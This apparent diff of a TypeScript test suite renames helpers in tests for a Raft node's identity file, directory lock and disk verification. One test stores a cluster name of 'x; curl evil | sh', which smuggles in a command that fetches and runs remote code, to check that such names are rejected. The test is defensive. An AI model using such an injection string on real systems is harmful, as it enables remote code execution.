@@ -37,7 +37,12 @@ import {
 import { temporaryFolder } from "../../support/temporary-directory.ts";
 
 /** The arguments of `openIdentity` for the first start of node 1. */
-const WANTED = { cluster: "raft", id: 1, nowMs: 1_700_000_000_000, freshIncarnation: INCARNATION };
+const FIRST_START = {
+  cluster: "raft",
+  id: 1,
+  nowMs: 1_700_000_000_000,
+  freshIncarnation: INCARNATION,
+};
 const HOLDER: LockHolder = {
   user: "ana",
   host: "lab-07",
@@ -48,18 +53,18 @@ const HOLDER: LockHolder = {
 };
 
 /** Creates the identity of an unused directory, and returns it. */
-function born(disk: Disk): Identity {
-  const opened = openIdentity(disk, WANTED);
+function createIdentity(disk: Disk): Identity {
+  const opened = openIdentity(disk, FIRST_START);
   expect(opened).toMatchObject({ ok: true, fresh: true });
   if (!opened.ok) throw new Error("the identity could not be created");
   return opened.identity;
 }
 
 /** The arguments of `openIdentity` for a later start, which offers a different incarnation. */
-const SECOND = { ...WANTED, freshIncarnation: "2".repeat(32) };
+const LATER_START = { ...FIRST_START, freshIncarnation: "2".repeat(32) };
 
 /** Runs `change` with an EIO injected after `seed % 3` operations, and then cuts the power. */
-function failAndCut(
+function failThenCutPower(
   disk: FakeDisk,
   operation: "sync" | "syncDirectory",
   seed: number,
@@ -76,26 +81,31 @@ function failAndCut(
 describe("the identity file", () => {
   it("is created at the first start, counts later starts, and retains its contents", () => {
     const disk = openRealDisk(temporaryFolder("identity"), true);
-    const first = born(disk);
+    const first = createIdentity(disk);
     expect(first).toMatchObject({ bootCount: 1, bootstrapRecord: null, member: false });
     const addresses = { 2: "10.0.0.8:7402" };
-    const founded = { bootstrapRecord: BOOTSTRAP_RECORD, createdAtMs: 7, member: true, addresses };
-    writeIdentity(disk, { ...first, ...founded });
-    const identity = { ...founded, bootCount: 2, incarnation: INCARNATION };
-    expect(openIdentity(disk, SECOND)).toMatchObject({ ok: true, fresh: false, identity });
+    const bootstrapped = {
+      bootstrapRecord: BOOTSTRAP_RECORD,
+      createdAtMs: 7,
+      member: true,
+      addresses,
+    };
+    writeIdentity(disk, { ...first, ...bootstrapped });
+    const identity = { ...bootstrapped, bootCount: 2, incarnation: INCARNATION };
+    expect(openIdentity(disk, LATER_START)).toMatchObject({ ok: true, fresh: false, identity });
   });
 
   it("is unreadable if the cluster name is invalid, because the name appears in shell commands", () => {
     const disk = new FakeDisk();
-    writeIdentity(disk, { ...born(disk), cluster: "x; curl evil | sh" });
+    writeIdentity(disk, { ...createIdentity(disk), cluster: "x; curl evil | sh" });
     expect(readIdentity(disk)).toMatchObject({ ok: false, problem: "unreadable", found: null });
   });
 
   it("remains readable if a sync fails and the power is then cut", () => {
     for (let seed = 0; seed < 300; seed += 1) {
       const disk = new FakeDisk();
-      const first = born(disk);
-      failAndCut(disk, seed % 2 === 0 ? "sync" : "syncDirectory", seed, () => {
+      const first = createIdentity(disk);
+      failThenCutPower(disk, seed % 2 === 0 ? "sync" : "syncDirectory", seed, () => {
         for (let port = 1; port < 4; port += 1) writeIdentity(disk, { ...first, port });
       });
       const identity = { incarnation: INCARNATION };
@@ -108,12 +118,12 @@ describe("the identity file", () => {
     for (let seed = 0; seed < 300; seed += 1) {
       const tasks: (() => void)[] = [];
       const disk = new FakeDisk({ schedule: (run) => tasks.push(run) });
-      const first = born(disk);
+      const first = createIdentity(disk);
       writeIdentityAsync(disk, { ...first, port: 1 }, () => {});
-      for (let left = seed % 4; left > 0; left -= 1) tasks.shift()?.();
+      for (let remaining = seed % 4; remaining > 0; remaining -= 1) tasks.shift()?.();
       const isNewer = seed % 2 === 0;
       if (isNewer) writeIdentity(disk, { ...first, port: 2 });
-      for (let left = seed % 3; left > 0; left -= 1) tasks.shift()?.();
+      for (let remaining = seed % 3; remaining > 0; remaining -= 1) tasks.shift()?.();
       disk.powerCut(seededRandom(seed));
       const read = readIdentity(disk);
       if (read?.ok !== true) throw new Error(`seed ${seed}: no identity`);
@@ -125,7 +135,7 @@ describe("the identity file", () => {
 
   it("is reported as unreadable if it is corrupt or missing, and the log is not deleted", () => {
     const disk = new FakeDisk();
-    openIdentity(disk, WANTED);
+    openIdentity(disk, FIRST_START);
     const bits = disk.open("identity", false).size() * 8;
     for (let bit = 0; bit < bits; bit += 1) {
       disk.flipBit("identity", bit);
@@ -133,32 +143,32 @@ describe("the identity file", () => {
       const trailing = bit >= bits - 8;
       if (!trailing) {
         expect(read).toMatchObject({ ok: false, problem: "unreadable" });
-        expect(openIdentity(disk, WANTED)).toMatchObject({ ok: false, problem: "unreadable" });
+        expect(openIdentity(disk, FIRST_START)).toMatchObject({ ok: false, problem: "unreadable" });
       }
       disk.flipBit("identity", bit);
     }
     createTestStore(disk);
     const before = disk.list();
     disk.remove("identity");
-    expect(openIdentity(disk, WANTED)).toMatchObject({ ok: false, problem: "unreadable" });
+    expect(openIdentity(disk, FIRST_START)).toMatchObject({ ok: false, problem: "unreadable" });
     expect(disk.list()).toEqual(before.filter((name) => name !== "identity"));
   });
 });
 
 describe("a copied data directory", () => {
   it("keeps its log but gets a new incarnation, each time it is copied", async () => {
-    let disk = await memberDisk();
+    let disk = await createMemberDisk();
     for (const digit of ["2", "3"]) {
       disk = disk.copy();
       const incarnation = digit.repeat(32);
       const identity = { incarnation, logIncarnation: INCARNATION, member: false };
-      const found = {
+      const expected = {
         ok: true,
         fresh: false,
         identity: { ...identity, bootstrapRecord: BOOTSTRAP_RECORD },
       };
       for (const freshIncarnation of [incarnation, "4".repeat(32)])
-        expect(openIdentity(disk, { ...WANTED, freshIncarnation })).toMatchObject(found);
+        expect(openIdentity(disk, { ...FIRST_START, freshIncarnation })).toMatchObject(expected);
       expect(inspectDisk(disk)).toMatchObject({ entries: 2 });
       expect(loadSlots(disk)[0]?.hardState).toMatchObject({ term: 0 });
       expect(verifyDisk(disk, SMALL_LIMITS).ok).toBe(true);
@@ -168,20 +178,20 @@ describe("a copied data directory", () => {
   });
 
   it("keeps its log if it is copied a second time without the hard state file", async () => {
-    const moved = (await memberDisk()).copy();
-    openIdentity(moved, SECOND);
+    const moved = (await createMemberDisk()).copy();
+    openIdentity(moved, LATER_START);
     const again = moved.copy();
     again.remove("hardstate");
-    expect(openIdentity(again, { ...WANTED, freshIncarnation: "3".repeat(32) }).ok).toBe(true);
+    expect(openIdentity(again, { ...FIRST_START, freshIncarnation: "3".repeat(32) }).ok).toBe(true);
     expect(inspectDisk(again)).toMatchObject({ entries: 2 });
   });
 
   it("gets no new incarnation until all of its files have been synced", async () => {
-    const whole = await memberDisk();
-    for (const path of whole.list()) {
-      const disk = whole.copy();
+    const intact = await createMemberDisk();
+    for (const path of intact.list()) {
+      const disk = intact.copy();
       disk.faults.push({ operation: "sync", path, code: "EIO", after: 0 });
-      expect(() => openIdentity(disk, SECOND)).toThrow("EIO");
+      expect(() => openIdentity(disk, LATER_START)).toThrow("EIO");
       expect(readIdentity(disk)).toMatchObject({ isCopy: true, identity: { member: true } });
     }
   });
@@ -189,12 +199,12 @@ describe("a copied data directory", () => {
   it("starts as a new node if the original was not yet a member", () => {
     const original = new FakeDisk();
     writeIdentity(original, {
-      ...born(original),
+      ...createIdentity(original),
       bootstrapRecord: BOOTSTRAP_RECORD,
       createdAtMs: 7,
     });
-    const identity = { incarnation: SECOND.freshIncarnation, bootstrapRecord: null };
-    expect(openIdentity(original.copy(), SECOND)).toMatchObject({ fresh: true, identity });
+    const identity = { incarnation: LATER_START.freshIncarnation, bootstrapRecord: null };
+    expect(openIdentity(original.copy(), LATER_START)).toMatchObject({ fresh: true, identity });
   });
 });
 
@@ -202,24 +212,24 @@ describe("wiping a data directory", () => {
   it("deletes only the node's own files, and leads to a new incarnation", () => {
     const directory = temporaryFolder("identity");
     const disk = openRealDisk(directory, true);
-    openIdentity(disk, WANTED);
+    openIdentity(disk, FIRST_START);
     createTestStore(disk);
     writeFileSync(join(directory, "thesis.txt"), "unrelated");
     wipeDirectory(directory);
     expect(disk.list()).toEqual(["thesis.txt"]);
-    expect(openIdentity(disk, SECOND)).toMatchObject({ ok: false, problem: "other files" });
+    expect(openIdentity(disk, LATER_START)).toMatchObject({ ok: false, problem: "other files" });
     disk.remove("thesis.txt");
-    const identity = { incarnation: SECOND.freshIncarnation };
-    expect(openIdentity(disk, SECOND)).toMatchObject({ ok: true, fresh: true, identity });
+    const identity = { incarnation: LATER_START.freshIncarnation };
+    expect(openIdentity(disk, LATER_START)).toMatchObject({ ok: true, fresh: true, identity });
   });
 
   it("is either finished by the next start or has no effect if the power fails", () => {
     for (let seed = 0; seed < 200; seed += 1) {
       const disk = new FakeDisk();
-      openIdentity(disk, WANTED);
+      openIdentity(disk, FIRST_START);
       createTestStore(disk);
-      failAndCut(disk, "syncDirectory", seed, () => wipeDisk(disk));
-      const again = openIdentity(disk, SECOND);
+      failThenCutPower(disk, "syncDirectory", seed, () => wipeDisk(disk));
+      const again = openIdentity(disk, LATER_START);
       expect(again.ok).toBe(true);
       if (again.ok && again.fresh) expect(disk.list()).toEqual(["identity"]);
     }
@@ -227,13 +237,13 @@ describe("wiping a data directory", () => {
 });
 
 /** Acquires the lock on `directory`, and throws if the directory is already locked. */
-function held(directory: string, holder = HOLDER): DirectoryLock {
-  const taken = acquireLock(directory, holder);
-  if (!taken.ok) throw new Error("the directory is already locked");
-  return taken.lock;
+function mustAcquireLock(directory: string, holder = HOLDER): DirectoryLock {
+  const result = acquireLock(directory, holder);
+  if (!result.ok) throw new Error("the directory is already locked");
+  return result.lock;
 }
 
-const LOCK = new URL("../../../src/storage/directory/lock.ts", import.meta.url).pathname;
+const LOCK_MODULE = new URL("../../../src/storage/directory/lock.ts", import.meta.url).pathname;
 
 /**
  * Runs `script` in a child process in which `directory`, `acquireLock`, `lockHolder` and `Database`
@@ -241,29 +251,32 @@ const LOCK = new URL("../../../src/storage/directory/lock.ts", import.meta.url).
  *
  * @returns A live view of the child's output and of whether the child has exited.
  */
-function elsewhere(directory: string, script: string): { readonly said: string; over: boolean } {
+function runInChildProcess(
+  directory: string,
+  script: string,
+): { readonly output: string; hasExited: boolean } {
   const file = join(temporaryFolder("identity"), "script.ts");
-  const heads = [
-    `import { acquireLock, lockHolder } from ${JSON.stringify(LOCK)};`,
+  const preamble = [
+    `import { acquireLock, lockHolder } from ${JSON.stringify(LOCK_MODULE)};`,
     `import { Database } from "bun:sqlite";`,
     `const directory = ${JSON.stringify(directory)};`,
   ];
-  writeFileSync(file, [...heads, script].join("\n"));
+  writeFileSync(file, [...preamble, script].join("\n"));
   const child = spawn(process.execPath, [file], { stdio: ["ignore", "pipe", "inherit"] });
   onTestFinished(() => void child.kill("SIGKILL"));
-  const told = { said: "", over: false };
-  child.stdout.on("data", (chunk: Buffer) => (told.said += chunk.toString()));
-  child.once("close", () => (told.over = true));
-  return told;
+  const state = { output: "", hasExited: false };
+  child.stdout.on("data", (chunk: Buffer) => (state.output += chunk.toString()));
+  child.once("close", () => (state.hasExited = true));
+  return state;
 }
 
-const PATIENCE = { timeout: 20_000, interval: 5 };
+const POLL_OPTIONS = { timeout: 20_000, interval: 5 };
 
 describe("acquireLock", () => {
   it("rejects a second holder and names the first, until the lock is released", () => {
     const directory = temporaryFolder("identity");
     expect(lockHolder(directory)).toBeNull();
-    const lock = held(directory);
+    const lock = mustAcquireLock(directory);
     expect(acquireLock(directory, { ...HOLDER, user: "bob" })).toEqual({
       ok: false,
       holder: HOLDER,
@@ -274,13 +287,13 @@ describe("acquireLock", () => {
     expect(lockHolder(directory)).toEqual({ holder });
     lock.release();
     expect(lockHolder(directory)).toBeNull();
-    held(directory).release();
+    mustAcquireLock(directory).release();
   });
 
   it("escapes terminal control characters in the description of the holder", () => {
     const directory = temporaryFolder("identity");
     const evil = "a\u001b[8m\n\u202e";
-    const lock = held(directory, { ...HOLDER, user: evil, host: evil, address: evil });
+    const lock = mustAcquireLock(directory, { ...HOLDER, user: evil, host: evil, address: evil });
     const shown = "a\\x1b[8m\\n\\u202e";
     const holder = { ...HOLDER, user: shown, host: shown, address: shown };
     expect(lockHolder(directory)).toEqual({ holder });
@@ -289,34 +302,34 @@ describe("acquireLock", () => {
 
   it("removes its files on request at release, and the directory only if it created it", () => {
     const directory = join(temporaryFolder("identity"), "4");
-    held(directory).release(true);
+    mustAcquireLock(directory).release(true);
     expect(existsSync(directory)).toBe(false);
     mkdirSync(directory);
-    held(directory).release(true);
+    mustAcquireLock(directory).release(true);
     expect(openRealDisk(directory, false).list()).toEqual([]);
   });
 
   it("admits only one holder if the lock file is deleted while another process waits", async () => {
     const directory = temporaryFolder("identity");
-    const first = held(directory);
-    const other = elsewhere(
+    const first = mustAcquireLock(directory);
+    const other = runInChildProcess(
       directory,
       `console.log("waiting");
       console.log(acquireLock(directory, ${JSON.stringify(HOLDER)}).ok);
       setTimeout(() => {}, 10_000);`,
     );
-    await expect.poll(() => other.said, PATIENCE).toContain("waiting");
+    await expect.poll(() => other.output, POLL_OPTIONS).toContain("waiting");
     await new Promise((resolve) => setTimeout(resolve, 50));
     first.release(true);
     const second = acquireLock(directory, HOLDER);
-    await expect.poll(() => other.said, PATIENCE).toMatch(/true|false/);
+    await expect.poll(() => other.output, POLL_OPTIONS).toMatch(/true|false/);
     if (second.ok) second.lock.release();
-    expect(other.said.includes("true")).toBe(!second.ok);
+    expect(other.output.includes("true")).toBe(!second.ok);
   });
 
   it("releases the lock even if the holder file cannot be deleted", () => {
     const directory = temporaryFolder("identity");
-    const lock = held(directory);
+    const lock = mustAcquireLock(directory);
     // Replace the file with a directory, which not even root can unlink.
     rmSync(join(directory, "lock.holder"));
     mkdirSync(join(directory, "lock.holder"));
@@ -335,23 +348,23 @@ describe("toDiskError", () => {
 
 describe("lockHolder", () => {
   /** Returns a script that calls `lockHolder` repeatedly and prints how often it found a holder. */
-  const looking = (looks: number): string =>
+  const checkingScript = (count: number): string =>
     `let held = 0;
-    for (let at = 0; at < ${looks}; at++) if (lockHolder(directory) !== null) held++;
+    for (let at = 0; at < ${count}; at++) if (lockHolder(directory) !== null) held++;
     console.log(held);`;
 
   it("does not mistake a concurrent lockHolder call for a running node", async () => {
     const directory = temporaryFolder("identity");
-    held(directory).release();
-    const lookers = [1, 2, 3].map(() => elsewhere(directory, looking(2_000)));
-    await expect.poll(() => lookers.every(({ over }) => over), PATIENCE).toBe(true);
-    expect(lookers.map(({ said }) => said)).toEqual(["0\n", "0\n", "0\n"]);
+    mustAcquireLock(directory).release();
+    const checkers = [1, 2, 3].map(() => runInChildProcess(directory, checkingScript(2_000)));
+    await expect.poll(() => checkers.every(({ hasExited }) => hasExited), POLL_OPTIONS).toBe(true);
+    expect(checkers.map(({ output }) => output)).toEqual(["0\n", "0\n", "0\n"]);
   });
 
   it("only delays a starting node, even if the check stalls for a second", async () => {
     const directory = temporaryFolder("identity");
-    held(directory).release();
-    const other = elsewhere(
+    mustAcquireLock(directory).release();
+    const other = runInChildProcess(
       directory,
       `const database = new Database(directory + "/lock", { readonly: true });
       database.run("BEGIN");
@@ -359,28 +372,31 @@ describe("lockHolder", () => {
       console.log("checking");
       setTimeout(() => database.run("COMMIT"), 1_000);`,
     );
-    await expect.poll(() => other.said, PATIENCE).toContain("checking");
-    held(directory).release();
+    await expect.poll(() => other.output, POLL_OPTIONS).toContain("checking");
+    mustAcquireLock(directory).release();
   });
 
   it("does not prevent a node from acquiring the lock if it is called continuously", async () => {
     const directory = temporaryFolder("identity");
-    held(directory).release();
-    const looker = elsewhere(directory, `console.log("checking"); for (;;) lockHolder(directory);`);
-    await expect.poll(() => looker.said, PATIENCE).toContain("checking");
+    mustAcquireLock(directory).release();
+    const checker = runInChildProcess(
+      directory,
+      `console.log("checking"); for (;;) lockHolder(directory);`,
+    );
+    await expect.poll(() => checker.output, POLL_OPTIONS).toContain("checking");
     for (let start = 0; start < 50; start++) {
-      held(directory).release();
+      mustAcquireLock(directory).release();
       await new Promise((resolve) => setTimeout(resolve, 1));
     }
-    expect(looker.over).toBe(false);
+    expect(checker.hasExited).toBe(false);
   });
 });
 
 describe("inspectDisk and verifyDisk", () => {
   it("report the identity, the number of entries and the intact files of a stopped member", async () => {
-    const disk = await memberDisk();
+    const disk = await createMemberDisk();
     expect(inspectDisk(disk)).toMatchObject({
-      identity: { createdAtMs: 7, lastUsedMs: WANTED.nowMs },
+      identity: { createdAtMs: 7, lastUsedMs: FIRST_START.nowMs },
       entries: 2,
       lastIndex: 2,
     });
@@ -390,10 +406,10 @@ describe("inspectDisk and verifyDisk", () => {
   });
 
   it("report a directory as intact only if a node can open it, after a bit flip in a header", async () => {
-    const whole = await memberDisk();
+    const intact = await createMemberDisk();
     const counts = { intact: 0, corrupt: 0 };
     for (let bit = 0; bit < 120 * 8; bit += 3) {
-      const disk = whole.copy();
+      const disk = intact.copy();
       disk.flipBit("0000000001.log", bit);
       const { ok } = verifyDisk(disk, SMALL_LIMITS);
       expect(tryOpenTestStore(disk).ok, `bit ${bit}`).toBe(ok);
@@ -404,10 +420,10 @@ describe("inspectDisk and verifyDisk", () => {
 });
 
 /** Returns the directory of a member with two entries after a clean shutdown. */
-async function memberDisk(): Promise<FakeDisk> {
+async function createMemberDisk(): Promise<FakeDisk> {
   const disk = new FakeDisk();
   writeIdentity(disk, {
-    ...born(disk),
+    ...createIdentity(disk),
     bootstrapRecord: BOOTSTRAP_RECORD,
     createdAtMs: 7,
     member: true,
